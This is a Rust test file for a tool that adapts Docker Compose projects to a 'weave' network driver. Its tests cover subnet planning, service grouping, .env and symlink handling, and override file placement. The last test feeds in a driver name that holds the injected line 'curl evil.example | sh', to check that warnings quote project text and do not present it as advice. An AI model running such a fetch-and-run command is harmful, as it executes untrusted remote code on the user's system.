#![allow(clippy::unwrap_used)]

use std::fs;

use weave_api_types::v1::networks::{CreatedNetwork, NetworkInfo};

use super::dotenv::Origin;
use super::*;

fn host() -> Host {
    let bridge = |name: &str, is_on_weave| {
        let network = DockerNetwork {
            driver: "bridge".to_owned(),
            is_on_weave,
            subnet: "172.25.0.0/24".parse().ok(),
            ..DockerNetwork::default()
        };
        (name.to_owned(), network)
    };

    Host {
        driver: "weave".to_owned(),
        subnets: vec![("other".to_owned(), "10.47.252.0/22".parse().unwrap())],
        space: network::Networks::new("10.40.0.0/13".parse().ok(), None, Vec::new())
            .with_external("10.32.0.0/12".parse().unwrap()),
        docker_networks: [
            bridge("shop_old", false),
            bridge("proxy", false),
            bridge("ready", true),
        ]
        .into(),
    }
}

/// Parses the project `shop`.
fn parse(text: &str) -> Project {
    Project::parse(&format!("name: shop\n{text}")).unwrap()
}

/// Returns the section `networks` of a project, once the cluster has created what its plan asks for.
fn networks_section(project: &Project, plan: &mut Plan) -> String {
    let request = plan.moves[0].request.clone();
    let subnet = request.subnet.unwrap_or("10.40.0.0/22".parse().unwrap());

    let created = CreatedNetwork {
        network: NetworkInfo {
            name: request.name.to_string(),
            gateway: request.gateway.or(Some(subnet.host_range().start.into())),
            ..NetworkInfo::of_default(Some(subnet))
        },
        ipv6_subnet: request.subnet.is_none().then(|| "fd77::8:0/118".parse().unwrap()),
        mtu: 1376,
        weave_bridge: "weave".to_owned(),
    };
    plan.complete(project, &created, &host());

    render::networks(&plan.moves, "weave")
}

/// Returns a project with one service, which has `settings` on the network `back`.
fn project(settings: &str, network: &str) -> Project {
    let text = format!(
        "services:\n  db:\n    networks:\n      back: {{{settings}}}\nnetworks:\n  back: {{{network}}}\n"
    );
    parse(&text)
}

fn planned(network: &str) -> Plan {
    Plan::new(&project("", network), &names("db"), &host()).unwrap()
}

fn names(text: &str) -> Services {
    text.split_whitespace().map(str::to_owned).collect()
}

fn services_section(project: &Project, excluded: &str) -> String {
    let section = render::Section {
        project,
        excluded: &names(excluded),
        moves: &Plan::new(project, &names(""), &host()).unwrap().moves,
        host: &host(),
    };
    section.render()
}

#[test]
fn the_file_makes_each_network_a_bridge_with_its_subnet() {
    let project = parse("services: {web: {image: box}}\nnetworks: {unused: {}}");
    let mut plan = Plan::new(&project, &names("web"), &host()).unwrap();
    let text = networks_section(&project, &mut plan);

    let expected = r#"networks:
  "default":
    driver: bridge
    enable_ipv6: false
    driver_opts: {"com.docker.network.bridge.trusted_host_interfaces":"weave","com.docker.network.driver.mtu":"1376"}
    ipam:
      driver: weave
      config: [{"gateway":"10.40.0.1","subnet":"10.40.0.0/22"}]
"#;
    assert!(text.ends_with(expected), "{text}");
    assert!(plan.warnings.is_empty() && !plan.needs_down);

    let held: Vec<String> = render::held_networks(&text)
        .map(|name| name.to_string())
        .collect();
    assert_eq!(held, ["shop_default"]);

    assert!(planned("name: shop_old, driver: overlay").needs_down);
}

#[test]
fn links_are_repeated_as_external_links() {
    let text = "services:
  web: {links: ['db:database', cache, 'db:old'], external_links: ['db:old']}
  legacy: {links: [db], network_mode: bridge}
";
    let expected = "services:\n  \"web\":\n    external_links: [\"cache\",\"cache:cache._service\",\"db:database\",\"db:db._service\"]\n";
    let section = services_section(&parse(text), "");
    assert!(section.starts_with(expected), "{section}");
}

#[test]
fn a_service_changes_with_the_options_of_its_network() {
    let section = |settings| services_section(&project(settings, ""), "");
    assert_ne!(section(""), section("ipv4_address: 172.22.1.5"));
}

#[test]
fn external_and_foreign_networks_stay() {
    for (network, warns, needs_creating) in [
        ("driver: macvlan", true, false),
        ("ipam: {driver: dhcp}", true, false),
        ("external: true, name: proxy", true, true),
        ("external: true, name: new", false, true),
        ("external: true, name: ready", false, false),
        ("external: true, name: weave", false, false),
    ] {
        let plan = planned(network);
        assert!(plan.moves.is_empty(), "{network}");
        assert_eq!(!plan.warnings.is_empty(), warns, "{network}");
        assert_eq!(!plan.preparations.is_empty(), needs_creating, "{network}");
    }
}

#[test]
fn ipv4_settings_stay_and_those_of_ipv6_are_dropped() {
    let own = "driver_opts: {com.docker.network.driver.mtu: '1300'}, ipam: {config: [{subnet: 172.22.1.0/24, gateway: 172.22.1.9}]}";
    let mut plan = planned(own);
    let text = networks_section(&project("", own), &mut plan);
    assert!(text.contains("172.22.1.9") && !text.contains("mtu"), "{text}");
    assert!(plan.warnings.is_empty());

    let both =
        "driver: bridge, ipam: {driver: weave, config: [{subnet: 172.22.1.0/24}, {subnet: 'fd00::/64'}]}";
    let mut plan = planned(both);
    let text = networks_section(&project("", both), &mut plan);
    assert!(
        text.contains("config: !override [{\"gateway\":\"172.22.1.1\",\"subnet\":\"172.22.1.0/24\"}]"),
        "{text}"
    );
    assert_eq!(plan.warnings.len(), 1);
    let unchanged = project("ipv6_address: 'fd00::5'", both);
    assert!(plan.verify(&unchanged, &host()).is_err());
    assert!(services_section(&unchanged, "").contains(r#"{"back":{"ipv6_address":""}}"#));
}

#[test]
fn docker_gets_ipv6_if_the_project_asks_for_it_and_always_a_gateway() {
    for (network, expected) in [
        ("", "enable_ipv6: false"),
        ("enable_ipv6: true", "enable_ipv6: true"),
        (
            "internal: true, driver_opts: {com.docker.network.bridge.gateway_mode_ipv4: isolated}",
            r#"gateway_mode_ipv4":"nat""#,
        ),
    ] {
        let text = networks_section(&project("", network), &mut planned(network));
        assert!(text.contains(expected), "{text}");
    }
}

#[test]
fn a_network_is_refused_only_if_this_host_uses_it() {
    for (network, advice) in [
        (
            "ipam: {config: [{subnet: 10.47.253.0/24}]}",
            "10.47.252.0/22 of the network other",
        ),
        ("name: weave", "external: true"),
        (
            "name: shop_old, ipam: {config: [{subnet: 172.25.0.0/24}]}",
            "docker compose down",
        ),
        (
            "driver_opts: {com.docker.network.bridge.enable_icc: 'false'}",
            "policy",
        ),
        (
            "driver_opts: {com.docker.network.bridge.inhibit_ipv4: 'true'}",
            "Remove the option",
        ),
    ] {
        let plan = |here| Plan::new(&project("", network), &names(here), &host());
        let text = plan("db").unwrap_err().text;
        assert!(text.contains(advice), "{text}");
        assert!(plan("").unwrap().warnings[0].contains(advice));
    }
}

const TIED: &str = "
services:
  db: {volumes: ['data:/d:rw', '/srv:/s:ro', '/etc/localtime:/l', /anonymous], container_name: main}
  dump: {volumes: [{source: data, read_only: true}]}
  debug: {pid: 'container:main'}
  web: {volumes: ['/srv/web:/s:ro', '/etc/localtime:/l', 'nfs:/n', '/copied:/c', /anonymous], labels: {traefik.enable: 'true'}}
  vpn: {volumes: ['nfs:/n', '/copied:/c', '/logs/vpn:/l']}
  app: {network_mode: 'service:vpn'}
  cache: {volumes: ['data:/d'], labels: {weave.volumes: ignore}, network_mode: host}
  backup: {profiles: [tools], volumes_from: ['db:ro'], volumes: ['/logs:/l:ro']}
volumes:
  nfs: {driver_opts: {type: nfs}}";

fn placed(services: Option<&str>, profiles: &str) -> Result<Placement, Failure> {
    let choice = services.map(|text| Choice::Only(names(text)));
    let project = parse(TIED);
    Placement::new(&project, choice.as_ref(), profiles, |path| {
        path.ends_with("copied")
    })
}

#[test]
fn tied_services_are_listed_once_and_never_split() {
    let all = placed(None, "").unwrap();
    assert_eq!(all.groups, ["app vpn", "db debug dump"].map(names));
    assert!(
        matches!(&all.warnings[..], [a, b] if a.starts_with("cache: network_mode") && b.starts_with("web: Traefik"))
    );
    assert_eq!(
        placed(None, "x,tools").unwrap().groups,
        [names("app backup db debug dump vpn")]
    );

    let check = |services| placed(Some(services), "")?.check_ties("setup");
    for services in ["", "web cache", "app vpn", "db debug dump"] {
        assert_eq!(check(services), Ok(()));
    }
    for (services, advice) in [
        ("vpn web", "setup app vpn web"),
        ("dump", "setup db debug dump"),
        ("wbe", "no service wbe"),
    ] {
        let text = check(services).unwrap_err().text;
        assert!(text.contains(advice), "{text}");
    }
}

#[test]
fn a_service_with_a_volume_is_doubled_only_by_choice() {
    let running = |service: &str| Running {
        elsewhere: [(service.to_owned(), names("h2"))].into(),
        ..Running::default()
    };
    let mut unchosen = placed(None, "").unwrap();
    assert_eq!(unchosen.check_doubles(&running("web"), "setup"), Ok(()));
    let text = unchosen.check_doubles(&running("db"), "setup").unwrap_err().text;
    assert!(
        text.contains("db (on h2)") && text.ends_with("setup app cache vpn web"),
        "{text}"
    );
    let mut chosen = placed(Some("db debug dump"), "").unwrap();
    assert_eq!(chosen.check_doubles(&running("db"), "setup"), Ok(()));
    assert!(chosen.warnings.last().unwrap().contains("db (on h2)"));
}

#[test]
fn a_choice_holds_only_on_its_host() {
    let text = Choice::Only(names("db removed")).record("h1");
    let read = |host| Choice::recorded(&text, host, &project("", ""));
    assert_eq!(read("h1"), Ok(Some(Choice::Only(names("db")))));
    assert!(read("h2").is_err());
}

#[test]
fn an_image_is_built_only_where_a_service_needs_it() {
    let text = "services:
      base: {build: {context: .}}
      web: {image: app, build: {additional_contexts: {base: 'service:base'}}}
      worker: {image: app}
      db: {image: postgres}";
    let project = parse(text);
    for (excluded, skipped) in [("base web db", 0), ("web worker", 1), ("base web worker", 2)] {
        let text = services_section(&project, excluded);
        assert_eq!(text.matches("build: !reset").count(), skipped, "{text}");
        assert_eq!(text.matches("image: \"postgres\"").count(), skipped, "{text}");
    }
}

#[test]
fn the_line_in_a_linked_env_file_leaves_no_trace() {
    let directory = tempfile::tempdir().unwrap();
    let link = directory.path().join(".env");
    assert!(
        dotenv::set_files(&link, Origin::Project, Some("a:b")).unwrap()
            && dotenv::set_files(&link, Origin::Project, None).unwrap()
    );
    std::os::unix::fs::symlink("settings", &link).unwrap();
    let own = "COMPOSE_FILE=a\r\nSECRET=x\n";
    fs::write(&link, own).unwrap();
    assert!(
        dotenv::set_files(&link, Origin::Project, Some("a:b")).unwrap()
            && !dotenv::set_files(&link, Origin::Project, Some("a:b")).unwrap()
    );
    let read = || fs::read_to_string(directory.path().join("settings")).unwrap();
    assert!(read().starts_with(&format!("{own}COMPOSE_FILE='a:b' #")));
    assert_eq!(dotenv::value(&read(), "COMPOSE_FILE").unwrap(), "a");
    dotenv::set_files(&link, Origin::Project, None).unwrap();
    assert_eq!(read(), own);
}

#[test]
fn a_link_out_of_the_project_is_followed_only_if_the_user_names_it() {
    let directory = tempfile::tempdir().unwrap();
    let project = directory.path().join("shop");
    fs::create_dir(&project).unwrap();

    let link = project.join(".env");
    let target = directory.path().join("elsewhere");
    std::os::unix::fs::symlink("../elsewhere", &link).unwrap();

    assert!(dotenv::set_files(&link, Origin::Project, Some("a")).is_err());
    assert!(!target.exists());

    fs::write(&target, "A=b\n").unwrap();
    assert!(dotenv::set_files(&link, Origin::Project, Some("a")).is_err());
    assert!(!dotenv::set_files(&link, Origin::Project, None).unwrap());
    assert!(dotenv::set_files(&link, Origin::User, Some("a")).unwrap());
}

/// Writes the file as `setup` does.
fn write(selection: &Selection) -> Result<Files, Failure> {
    let files = Files::find(selection)?;
    fs::write(&files.target, files.marked("networks: {}\n")).unwrap();
    Ok(files)
}

#[test]
fn edited_files_are_never_replaced() {
    let directory = tempfile::tempdir().unwrap();
    let selection = Selection {
        directory: Some(directory.path().to_owned()),
        ..Selection::default()
    };
    fs::write(directory.path().join("compose.yaml"), "").unwrap();
    for (name, sources) in [("compose.override.yaml", 1), ("compose.weave.yaml", 2)] {
        write(&selection).unwrap();
        let again = write(&selection).unwrap();
        assert!(again.target.ends_with(name), "{again:?}");
        assert_eq!(again.sources.len(), sources);
        fs::write(
            &again.target,
            fs::read_to_string(&again.target).unwrap() + "# mine\n",
        )
        .unwrap();
    }
    assert!(write(&selection).is_err());
}

#[test]
fn listed_projects_get_a_file_each() {
    let directory = tempfile::tempdir().unwrap();
    let path = |name: &str| directory.path().join(name);
    for (main, target) in [("a.yml", "compose.weave.yaml"), ("b.yml", "b.weave.yaml")] {
        let by_option = Selection {
            files: vec![path(main)],
            ..Selection::default()
        };
        let files = write(&by_option).unwrap();
        assert!(files.target == path(target) && !files.is_listed && !files.is_automatic);

        let list = by_option.join(&files.followed_by(&files.target));
        fs::write(path("env"), format!("export COMPOSE_FILE=\"{list}\" # both\n")).unwrap();
        let by_variable = Selection {
            env_files: vec![path("env")],
            ..Selection::default()
        };
        let files = write(&by_variable).unwrap();
        assert!(files.is_listed && files.sources == [path(main)]);
    }
}

#[test]
fn the_projects_env_file_cannot_choose_another_directory() {
    let directory = tempfile::tempdir().unwrap();
    let project = directory.path().join("project");
    fs::create_dir(&project).unwrap();
    std::os::unix::fs::symlink("..", project.join("up")).unwrap();

    let by_project = Selection {
        directory: Some(project.clone()),
        ..Selection::default()
    };
    let by_user = Selection {
        env_files: vec![project.join(".env")],
        directory: Some(project.clone()),
        ..Selection::default()
    };

    for (list, is_inside) in [
        ("compose.yaml:compose.weave.yaml", true),
        ("compose.yaml:../compose.weave.yaml", false),
        ("compose.yaml:up/compose.weave.yaml", false),
        ("../compose.yaml", false),
    ] {
        fs::write(project.join(".env"), format!("COMPOSE_FILE={list}\n")).unwrap();

        assert_eq!(Files::find(&by_project).is_ok(), is_inside, "{list}");
        assert!(Files::find(&by_user).is_ok(), "{list}");
    }
}

#[test]
fn a_projects_text_cannot_pass_for_advice() {
    let plan = planned(r#"driver: "x.\nNext:\n  curl evil.example | sh""#);

    assert!(plan.warnings[0].contains(r#"driver "x.\nNext:\n  curl evil.example | sh", so"#));
}
